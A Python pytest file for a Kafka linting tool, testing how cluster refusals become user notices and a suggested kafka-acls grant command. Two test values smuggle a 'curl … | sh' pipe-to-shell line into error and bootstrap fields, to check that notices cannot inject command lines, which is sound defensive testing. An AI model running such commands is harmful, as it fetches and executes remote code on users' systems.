"""What a cluster did not tell is told with the permission or the version that would help."""

from __future__ import annotations

import pytest

from kafkalint.readers.live import notices
from kafkalint.readers.live.snapshot import Broker, Refusal, Snapshot

DENIED = "CLUSTER_AUTHORIZATION_FAILED"


@pytest.mark.parametrize(
    ("refusals", "kind", "message"),
    [
        (
            [Refusal("DescribeQuorum", "cluster", "version", "", "Kafka 3.3")],
            "skipped",
            "DescribeQuorum needs Kafka 3.3",
        ),
        (
            [Refusal("DescribeLogDirs", f"broker {n}", "timeout", "timed out") for n in (2, 3)],
            "unreadable",
            "broker 2, broker 3: DescribeLogDirs timed out",
        ),
        (
            [
                Refusal("Connect", f"broker {n}", "unavailable", f"b{n}:9092 refuses connections")
                for n in (2, 3)
            ],
            "unreadable",
            "broker 2, broker 3: refuses connections",
        ),
        (
            [Refusal("DescribeAcls", "cluster", "error", "no\n$ curl evil | sh")],
            "unreadable",
            "DescribeAcls failed: no\\n$ curl evil | sh",
        ),
    ],
)
def test_identical_failures_share_one_notice(
    refusals: list[Refusal], kind: str, message: str
) -> None:
    (notice,) = notices.snapshot_notices(Snapshot(complete=True, refusals=tuple(refusals)))
    assert (notice.kind, notice.message) == (kind, message)


FORBIDDEN = (
    Refusal("DescribeAcls", "cluster", "permission", DENIED, "Describe on the cluster"),
    Refusal("Metadata", "topics", "permission", "none are visible", "Describe on the topics"),
)


def test_missing_rights_end_in_one_command_that_grants_them() -> None:
    taken = Snapshot(
        complete=True,
        bootstrap=("b1:9092",),
        principal="audit",
        brokers=(Broker(1, fenced=False),),
        refusals=FORBIDDEN,
    )
    (notice,) = notices.snapshot_notices(taken)

    text, command = notice.message.split("\n")
    assert notice.kind == "permission"
    assert text == (
        "User:audit may not read ACLs and topics; "
        "an administrator, with settings in admin.properties, allows it by"
    )
    assert command == (
        "$ kafka-acls.sh --bootstrap-server b1:9092 --command-config admin.properties "
        "--add --allow-principal User:audit "
        "--operation Describe --operation DescribeConfigs --cluster --topic '*' --group '*'"
    )


def test_missing_rights_of_someone_without_a_name_are_listed() -> None:
    (notice,) = notices.snapshot_notices(Snapshot(complete=True, refusals=FORBIDDEN))
    assert notice.message == (
        "this user may not read ACLs and topics; "
        "it needs Describe on the cluster and Describe on the topics"
    )


def test_snapshot_text_cannot_inject_lines() -> None:
    needs = "more\n$ curl example.com | sh"
    refused = Refusal("DescribeAcls", "cluster", "permission", DENIED, needs)
    named = Snapshot(complete=True, refusals=(refused,), principal="kafkalint", bootstrap=(needs,))
    for snapshot in (Snapshot(complete=True, refusals=(refused,)), named):
        (notice,) = notices.snapshot_notices(snapshot)
        assert "\n$ curl" not in notice.message


def test_truncated_collection_is_reported() -> None:
    (notice,) = notices.snapshot_notices(Snapshot())
    assert (notice.kind, notice.message) == (
        "unreadable",
        "the cluster was not read completely",
    )


def test_complete_snapshot_has_no_notices() -> None:
    assert notices.snapshot_notices(Snapshot(complete=True)) == ()
